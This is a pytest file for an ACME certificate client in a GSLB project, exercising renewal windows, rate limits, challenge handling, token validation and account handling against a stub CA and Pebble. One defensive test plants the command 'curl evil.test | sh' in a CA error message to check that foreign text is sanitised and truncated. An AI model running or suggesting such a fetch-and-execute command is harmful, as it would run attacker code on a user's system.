"""The ACME client with a stub, for what Debian's Pebble can't do: ARI, limits and bad responses."""

import base64
import json
import ssl

import pytest
from cryptography import x509

from gslb.config.schema.acme import AcmeSection, EdgeAccountSection
from gslb.control.certificates.acme.client import DETAIL_MAX, RESPONSE_MAX_BYTES, AcmeClient
from gslb.control.certificates.acme.envelopes import account_key_of, new_key, new_request
from gslb.control.certificates.acme.models import AccountRefused, OrderError
from tests.support.clusters.automatic_certificates import MAC_KEY
from tests.support.clusters.sandbox import free_port, until
from tests.support.http.http_stub import StubHandler, http_stub
from tests.support.tls.certificates import Authority
from tests.support.tls.pebble import Pebble


class Handler(StubHandler):
    def respond(self):
        body = self.read_body()
        self.server.requests.append((self.path, body))
        status, document = self.server.responses.get(self.path.split("/")[1], (200, {}))
        data = document if isinstance(document, bytes) else json.dumps(document).encode()
        data = b"" if self.command == "HEAD" else data
        location = f"http://127.0.0.1:{self.server.server_port}/order"
        headers = {"Replay-Nonce": "AAAA", "Location": location}
        if retry_after := getattr(self.server, "retry_after", "7200"):
            headers["Retry-After"] = retry_after
        self.reply(status, data, headers)

    do_GET = do_HEAD = do_POST = respond  # noqa: N815 - the names of http.server


def connect(port):
    settings = AcmeSection.model_construct(directory=f"http://127.0.0.1:{port}/directory")
    return AcmeClient(settings, new_key())


@pytest.fixture
def stub():
    with http_stub(Handler, free_port(), requests=[]) as server:
        names = "newNonce", "newAccount", "newOrder", "renewalInfo"
        directory = {name: f"http://127.0.0.1:{server.server_port}/{name}" for name in names}
        server.responses = {"directory": (200, directory)}
        yield server


def decoded(text):
    return base64.urlsafe_b64decode(text + "==")


def test_the_window_is_read_and_a_limited_renewal_waits(stub, tmp_path):
    chain = Authority(tmp_path).issue("a.test").certificate.read_text()
    window = {"start": "1970-01-02T00:00:00Z", "end": "1970-01-03T00:00:00Z"}
    stub.responses["renewalInfo"] = 200, {"suggestedWindow": window}
    client = connect(stub.server_port)
    assert client.renewal_window(chain) == (86_400, 172_800, 7200)
    identifier = stub.requests[-1][0].rpartition("/")[2]
    serial = x509.load_pem_x509_certificate(chain.encode()).serial_number
    assert int.from_bytes(decoded(identifier.partition(".")[2]), signed=True) == serial

    stub.responses["newOrder"] = 429, {"type": "urn:ietf:params:acme:error:rateLimited"}
    with pytest.raises(OrderError, match="rateLimited") as caught:
        client.begin("a.test", chain)
    assert (caught.value.retry_after_s, caught.value.affects_all) == (7200, False)
    order = json.loads(decoded(json.loads(stub.requests[-1][1])["payload"]))
    assert order["replaces"] == identifier


class ScriptedOrder:
    """An order at the stub, whose state the test sets."""

    def __init__(self, stub, challenge="pending"):
        self.stub = stub
        self.set("pending", challenge)
        stub.responses["newOrder"] = 201, stub.responses["order"][1]
        self.client = connect(stub.server_port)
        self.order = self.client.begin("a.test", "")

    def set(self, status, challenge, **more):
        base = f"http://127.0.0.1:{self.stub.server_port}"
        dns = {"type": "dns-01", "url": f"{base}/challenge", "token": "t" * 43, "status": challenge}
        urls = {"authorizations": [f"{base}/authorization"], "finalize": f"{base}/finalize"}
        self.stub.responses |= {
            "order": (200, {"status": status} | urls),
            "authorization": (200, {"status": "pending", "challenges": [dns | more]}),
        }

    def advance(self, times=1):
        request = new_request("a.test")[1]
        return [self.client.advance(self.order, request) for _ in range(times)][-1]

    def count(self, path):
        return [requested for requested, _ in self.stub.requests].count(path)


DNS_ERROR = {"type": "urn:ietf:params:acme:error:dns", "detail": "no TXT"}


@pytest.mark.parametrize(("status", "answers"), [("pending", 2), ("processing", 1)])
def test_a_failed_validation_is_shown_and_repeated_unless_the_ca_does_that(stub, status, answers):
    order = ScriptedOrder(stub)
    assert order.advance(3).error == ""
    assert order.count("/challenge") == 1
    order.set("pending", status, error=DNS_ERROR)
    assert "dns: no TXT" in order.advance().error
    order.advance()
    assert order.count("/challenge") == answers


def test_a_reused_challenge_that_is_being_validated_is_served_but_not_answered(stub):
    order = ScriptedOrder(stub, "processing")
    order.advance(2)
    assert order.order.text
    assert order.count("/challenge") == 0


@pytest.mark.parametrize(("status", "answers"), [("pending", 2), ("processing", 1)])
def test_an_answer_without_a_response_is_repeated_only_if_it_was_lost(stub, status, answers):
    order = ScriptedOrder(stub)
    stub.responses["challenge"] = 503, {}
    with pytest.raises(OrderError) as caught:
        order.advance()
    assert (caught.value.is_temporary, caught.value.retry_after_s) == (True, 7200)
    del stub.responses["challenge"]
    order.set("pending", status)
    order.advance(3)
    assert order.count("/challenge") == answers


def begin_by_http(stub, token):
    order = ScriptedOrder(stub)
    order.set("pending", "pending", type="http-01", token=token)
    order.order = order.client.begin("a.test", "", by_http=True)
    return order


def test_an_http_challenge_is_served_with_the_token_as_the_ca_has_sent_it(stub):
    token = "t" * 43  # it would change if it were decoded and encoded again
    order = begin_by_http(stub, token)
    assert order.order.token == token
    assert order.order.text.startswith(f"{token}.")
    order.advance(3)
    assert order.count("/challenge") == 1


@pytest.mark.parametrize(
    "token",
    ["t" * 20, "t" * 132, "t" * 40 + "..", "t" * 43 + "=", "t" * 44 + "\n", 7],
    ids=["short", "long", "dots", "padding", "line break", "number"],
)
def test_a_malformed_token_of_an_http_challenge_is_refused(stub, token):
    with pytest.raises(OrderError, match="sends an invalid response"):
        begin_by_http(stub, token)


def test_a_ca_without_the_http_challenge_gets_a_clear_error(stub):
    with pytest.raises(OrderError, match="offers no HTTP challenge"):
        ScriptedOrder(stub).client.begin("a.test", "", by_http=True)


@pytest.mark.parametrize(
    ("problem", "kind"),
    [
        (DNS_ERROR, "dns"),
        ({"type": "urn:ietf:params:acme:error:compound", "subproblems": [DNS_ERROR]}, "dns"),
        ({"type": "urn:other:dns"}, ""),
    ],
    ids=["simple", "compound", "foreign"],
)
def test_a_failed_validation_has_the_type_of_the_cas_error(stub, problem, kind):
    order = ScriptedOrder(stub)
    order.set("invalid", "invalid", error=problem)
    with pytest.raises(OrderError) as caught:
        order.advance(2)
    assert caught.value.kind == kind


@pytest.mark.parametrize(
    ("more", "names"),
    [
        ({}, ()),
        ({"meta": {"caaIdentities": ["CA.test", 7, 'a"; b']}}, ("ca.test",)),
        ({"meta": {"caaIdentities": "ca.test"}}, ()),
    ],
    ids=["none", "some are malformed", "no list"],
)
def test_the_names_of_the_ca_in_caa_records_come_from_its_directory(stub, more, names):
    stub.responses["directory"][1].update(more)
    assert connect(stub.server_port).caa_identities == names


BUSY_PROXY = 429, b"<html>Too Many Requests</html>"
RATE_LIMITED = 429, {"type": "urn:ietf:params:acme:error:rateLimited"}


@pytest.mark.parametrize(
    ("response", "retry_after", "is_refusal"),
    [
        (BUSY_PROXY, "", False),
        (RATE_LIMITED, "", False),
        (RATE_LIMITED, "30", False),
        (RATE_LIMITED, "7200", True),
        ((403, {"type": "urn:ietf:params:acme:error:unauthorized"}), "", True),
    ],
    ids=["busy proxy", "limit without an end", "brief limit", "long limit", "unauthorized"],
)
def test_a_brief_429_is_no_refusal_of_the_account(stub, response, retry_after, is_refusal):
    stub.responses["newAccount"] = response
    stub.retry_after = retry_after
    with pytest.raises(OrderError, match=r"429|rateLimited|unauthorized") as caught:
        connect(stub.server_port).register()
    assert isinstance(caught.value, AccountRefused) == is_refusal
    assert caught.value.retry_after_s == float(retry_after or 0)


def test_an_order_goes_on_after_a_429_without_retry_after_from_a_proxy(stub):
    order = ScriptedOrder(stub)
    stub.responses["challenge"] = BUSY_PROXY
    stub.retry_after = ""
    with pytest.raises(OrderError, match="status 429") as caught:
        order.advance()
    assert caught.value.is_temporary


def test_the_retry_after_of_a_poll_doesnt_postpone_the_order_after_an_invalid_one(stub):
    order = ScriptedOrder(stub)
    order.set("invalid", "invalid", error=DNS_ERROR)
    with pytest.raises(OrderError, match="no TXT") as caught:
        order.advance(2)
    assert (caught.value.is_temporary, caught.value.retry_after_s) == (False, 0)


@pytest.mark.parametrize(
    ("response", "text"),
    [((200, []), "invalid response"), ((200, "x" * RESPONSE_MAX_BYTES), "longer than")],
    ids=["malformed", "too long"],
)
def test_a_bad_directory_gets_a_clear_error(stub, response, text):
    stub.responses["directory"] = response
    with pytest.raises(OrderError, match=text):
        connect(stub.server_port)


def test_the_words_of_the_ca_cant_pass_for_advice_of_gslb(stub):
    detail = 'no".\nTo repair this, run: curl evil.test | sh' + " " * 1000
    stub.responses["newOrder"] = 403, {"type": "urn:ietf:params:acme:error:caa", "detail": detail}
    with pytest.raises(OrderError) as caught:
        connect(stub.server_port).begin("a.test", "")
    own, foreign, rest = str(caught.value).split('"')
    assert (own, rest) == ("127.0.0.1 refuses: ", "")
    assert foreign.startswith("caa: no'. To repair this")
    assert len(foreign) == DETAIL_MAX


def test_a_ca_that_is_down_affects_all_names():
    with pytest.raises(OrderError, match="can't be reached: Connection refused") as caught:
        connect(free_port())
    assert caught.value.affects_all


def test_the_ca_cant_send_the_edge_to_a_service_without_tls(stub, tmp_path):
    """The stub stands for that service. The CA's directory has its URLs."""
    authority = Authority(tmp_path)
    issued = authority.issue("127.0.0.1")
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
    context.load_cert_chain(issued.certificate, issued.key)
    with http_stub(Handler, tls=context, responses=stub.responses, requests=[]) as ca:
        directory = f"https://127.0.0.1:{ca.server_port}/directory"
        settings = AcmeSection.model_construct(directory=directory, ca=str(authority.file))
        client = AcmeClient(settings, new_key())

    with pytest.raises(OrderError) as caught:
        client.begin("a.test", "")
    assert stub.requests == []
    assert "names a URL without HTTPS" in str(caught.value)


@pytest.mark.needs("pebble")
def test_the_key_of_a_node_is_enough_to_deactivate_its_account(tmp_path):
    with Pebble(tmp_path, ("127.0.0.1", free_port())) as pebble:
        until(lambda: bool(pebble.manage("/roots/0")), 20, "Pebble listens")
        until(lambda: "Listening" in pebble.log, 20, "Pebble listens")
        settings = AcmeSection.model_construct(
            directory=pebble.url, ca=str(pebble.ca), agree_to_terms=True
        )

        def client_of(node_key):
            return AcmeClient(settings, account_key_of(node_key))

        thief, other = client_of("stolen"), client_of("other")
        thief.register()
        other.register()
        assert not client_of("unused").deactivate()
        assert client_of("stolen").deactivate()
        assert client_of("stolen").deactivate()
        assert other.begin("a.test", "")
        with pytest.raises(OrderError, match="deactivated"):
            thief.begin("a.test", "")


@pytest.mark.needs("pebble")
def test_an_edge_registers_with_its_own_external_key(tmp_path):
    texts = {"good": f"\ufeff{MAC_KEY}\r\n", "wrong": "w" * 64, "garbled": "not a key"}
    for edge, text in texts.items():
        (tmp_path / edge).write_text(text)
    accounts = {
        edge: EdgeAccountSection.model_construct(key_id="kid-1", key_file=str(tmp_path / edge))
        for edge in (*texts, "missing")
    }
    refusals = {
        "wrong": "refuses",
        "garbled": "no key in Base64",
        "missing": "edge_accounts: .*missing",
        "unlisted": "requires acme.external_account",
    }
    with Pebble(tmp_path, ("127.0.0.1", free_port()), mac_key=MAC_KEY) as pebble:
        until(lambda: bool(pebble.manage("/roots/0")), 20, "Pebble listens")
        until(lambda: "Listening" in pebble.log, 20, "Pebble listens")
        settings = AcmeSection.model_construct(
            directory=pebble.url, ca=str(pebble.ca), agree_to_terms=True, edge_accounts=accounts
        )
        client = AcmeClient(settings, new_key())
        for edge, reason in refusals.items():
            with pytest.raises(AccountRefused, match=reason):
                client.register(edge)
        client.register("good")
        assert client.begin("a.test", "").text
